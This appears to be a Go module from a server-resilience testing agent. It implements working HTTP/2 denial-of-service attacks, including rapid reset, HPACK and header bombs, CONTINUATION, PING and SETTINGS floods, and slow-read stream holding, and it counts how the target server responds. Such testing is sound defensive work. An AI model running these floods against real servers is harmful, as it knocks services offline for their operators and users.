//go:build linux

package abuse

import (
	"context"
	"errors"
	"fmt"
	"io"
	"net"
	"sync"
	"time"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"

	"github.com/ushercluster/usher/agent/base/cadence"
)

// abuserH2 is an abusive HTTP/2 connection. Its writer carries out the abuse, and its reader counts responses.
type abuserH2 struct {
	*abusers
	net.Conn
	wire *wire
	slow bool // opens its flow-control windows one byte at a time

	mu   sync.Mutex
	open map[uint32]bool // streams that are held
	free chan struct{}   // signals that a held stream has ended; capacity 1
}

// The rapid reset attack sends rapid requests at once, and resets them after rapidWait, when the door has started on them.
const (
	rapid     = 20
	rapidWait = 5 * time.Millisecond
)

// abuseH2 starts an HTTP/2 connection and carries out the abuse on it.
func (a *abusers) abuseH2(ctx context.Context, c net.Conn) error {
	h := &abuserH2{abusers: a, Conn: c, wire: newWire(), open: map[uint32]bool{}, free: make(chan struct{}, 1)}
	defer h.forgetAll()
	window := uint32(1 << 20)
	switch a.Kind.Name {
	case "window-zero":
		window = 0
	case "window-tiny":
		window, h.slow = 1, true
	case "many-streams":
		// Half of the source addresses read slowly.
		if ip := c.LocalAddr().(*net.TCPAddr).IP; ip[len(ip)-1]%2 == 0 {
			window, h.slow = 1, true
		}
	}
	h.wire.begin(http2.Setting{ID: http2.SettingInitialWindowSize, Val: window})
	own, cancel := context.WithCancel(ctx)
	defer cancel()
	ended := make(chan error, 1)
	go func() {
		defer cancel()
		ended <- h.read(own)
	}()
	err := h.write(own)
	_ = c.SetReadDeadline(time.Now().Add(time.Second)) // lets the reader drain frames that were already sent
	// Prefer the reader's error, which says how the door ended the connection, unless the write failed for a reason of its own.
	if said := <-ended; errors.As(said, new(endError)) || err == nil || errors.Is(err, context.Canceled) {
		return said
	}
	return err
}

// write sends the abusive frames until a write fails.
func (h *abuserH2) write(ctx context.Context) error {
	if err := h.send(); err != nil {
		return err
	}
	switch h.Kind.Name {
	case "rapid-reset":
		return h.rapidReset(ctx)
	case "header-bomb":
		return h.flood(ctx, 1, func(stream uint32) { h.wire.large(stream, h.get(), 200<<10) })
	case "hpack-bomb":
		return h.flood(ctx, 1, func(stream uint32) { h.wire.bomb(stream, h.get()) })
	case "continuation":
		h.wire.endless(1, h.get())
		return h.flood(ctx, 50, func(uint32) { h.wire.further(1) })
	case "ping", "ping-deaf":
		return h.flood(ctx, 50, func(uint32) { h.wire.ping() })
	case "settings":
		return h.flood(ctx, 50, func(stream uint32) { h.wire.settings(int(stream / 2)) })
	case "empty-data":
		h.wire.request(1, h.post())
		return h.flood(ctx, 50, func(uint32) { h.wire.data(1, 0) })
	}
	return h.hold(ctx)
}

func (h *abuserH2) get() target { return target{Method: "GET", Path: "/doc/sales", Cookie: h.cookie} }

func (h *abuserH2) post() target {
	return target{Method: "POST", Path: "/doc/sales", Cookie: h.cookie, Length: announced}
}

// send writes the buffered frames.
func (h *abuserH2) send() error {
	_ = h.SetWriteDeadline(time.Now().Add(patience))
	_, err := h.Write(h.wire.take())
	if ne := net.Error(nil); errors.As(err, &ne) && ne.Timeout() {
		return endError("the door stopped reading")
	}
	return err
}

// flood calls act until an error occurs, and writes the frames after every batch calls.
func (h *abuserH2) flood(ctx context.Context, batch int, act func(stream uint32)) error {
	for stream := uint32(1); ; {
		if err := h.governor.take(ctx, batch); err != nil {
			return err
		}
		for range batch {
			act(stream)
			stream += 2
		}
		if err := h.send(); err != nil {
			return err
		}
		h.did(batch)
		h.tally.did(batch)
	}
}

// rapidReset repeatedly sends requests and resets them.
func (h *abuserH2) rapidReset(ctx context.Context) error {
	for stream := uint32(1); ; stream += 2 * rapid {
		if err := h.governor.take(ctx, rapid); err != nil {
			return err
		}
		for i := range uint32(rapid) {
			h.wire.request(stream+2*i, h.get())
		}
		if err := h.send(); err != nil {
			return err
		}
		if err := cadence.Sleep(ctx, rapidWait); err != nil {
			return err
		}
		for i := range uint32(rapid) {
			h.wire.reset(stream + 2*i)
		}
		if err := h.send(); err != nil {
			return err
		}
		h.did(rapid)
		h.tally.did(rapid)
	}
}

// hold keeps streams open and replaces those that the door closes. Once a second it sends just enough to keep them alive.
func (h *abuserH2) hold(ctx context.Context) error {
	tick := time.NewTicker(dribble)
	defer tick.Stop()
	t := target{Method: "GET", Path: largePath, Cookie: h.cookie}
	switch {
	case h.Kind.Name == "slow-body-h2":
		t = h.post()
	case h.Kind.Name == "many-streams" && !h.slow:
		t = h.get()
	}
	for stream := uint32(1); ; {
		for h.holding() < h.Kind.each(h.Count) {
			if err := h.governor.take(ctx, 1); err != nil {
				return err
			}
			h.remember(stream)
			h.wire.request(stream, t)
			if err := h.send(); err != nil {
				return err
			}
			h.did(1)
			h.tally.did(1)
			stream += 2
		}
		select {
		case <-ctx.Done():
			return ctx.Err()
		case <-h.free:
			if err := cadence.Sleep(ctx, 10*time.Millisecond); err != nil { // avoids a busy loop if streams are refused
				return err
			}
		case <-tick.C:
			if err := h.dripAll(); err != nil {
				return err
			}
		}
	}
}

// dripAll advances each held stream by one byte.
func (h *abuserH2) dripAll() error {
	h.mu.Lock()
	for stream := range h.open {
		switch {
		case h.Kind.Name == "slow-body-h2":
			h.wire.data(stream, 1)
		case h.slow:
			h.wire.grant(stream, 1)
		}
	}
	h.mu.Unlock()
	if h.Kind.Name == "window-zero" {
		h.wire.ping() // keeps the door from probing the connection as idle
	}
	return h.send()
}

func (h *abuserH2) holding() int {
	h.mu.Lock()
	defer h.mu.Unlock()
	return len(h.open)
}

func (h *abuserH2) remember(stream uint32) {
	h.mu.Lock()
	h.open[stream] = true
	h.mu.Unlock()
	h.tally.hold(1)
}

func (h *abuserH2) forget(stream uint32) {
	h.mu.Lock()
	was := h.open[stream]
	delete(h.open, stream)
	h.mu.Unlock()
	if !was {
		return
	}
	h.tally.hold(-1)
	select {
	case h.free <- struct{}{}:
	default: // a signal is already pending
	}
}

func (h *abuserH2) forgetAll() {
	h.mu.Lock()
	n := len(h.open)
	clear(h.open)
	h.mu.Unlock()
	h.tally.hold(-n)
}

// read counts the door's responses. It returns an endError if the door sent a GOAWAY before the connection ended.
func (h *abuserH2) read(ctx context.Context) error {
	if h.Kind.Name == "ping-deaf" {
		<-ctx.Done()
		return ctx.Err()
	}
	frames := http2.NewFramer(io.Discard, h.Conn)
	frames.SetMaxReadFrameSize(1 << 20)
	frames.SetReuseFrames()
	fields := hpack.NewDecoder(4096, nil)
	var said error
	for {
		f, err := frames.ReadFrame()
		if err != nil {
			if said != nil {
				return said
			}
			return err
		}
		switch f := f.(type) {
		case *http2.GoAwayFrame:
			said = endError("GOAWAY " + f.ErrCode.String())
		case *http2.RSTStreamFrame:
			h.tally.answered("RST " + f.ErrCode.String())
			h.forget(f.StreamID)
		case *http2.HeadersFrame:
			h.tally.answered(status(fields, f.HeaderBlockFragment()))
			if f.StreamEnded() {
				h.forget(f.StreamID)
			}
		case *http2.DataFrame:
			if f.StreamEnded() {
				h.forget(f.StreamID)
			}
		}
	}
}

// status returns the status code in a response's header block.
func status(fields *hpack.Decoder, block []byte) string {
	all, err := fields.DecodeFull(block)
	if err != nil || len(all) == 0 || all[0].Name != ":status" {
		return fmt.Sprintf("malformed response (%v)", err)
	}
	return all[0].Value
}
